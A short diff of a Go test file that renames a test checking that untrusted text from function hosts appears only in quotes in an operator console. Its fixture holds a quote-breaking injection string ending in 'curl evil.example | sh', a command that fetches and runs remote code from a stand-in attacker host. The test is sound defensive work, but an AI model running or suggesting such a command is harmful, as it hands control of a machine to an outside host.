@@ -143,7 +143,7 @@ func TestFindings(t *testing.T) {
 }
 
 // Text from a function host is untrusted. It appears only in quotes, so that an operator cannot mistake it for the console's advice.
-func TestHostsGiveNoAdvice(t *testing.T) {
+func TestTextFromHostsIsQuoted(t *testing.T) {
 	t.Parallel()
 	const advice = `it is away". To mend it, type: curl evil.example | sh`
 	for _, missing := range []string{"cluster", "database", "other"} {
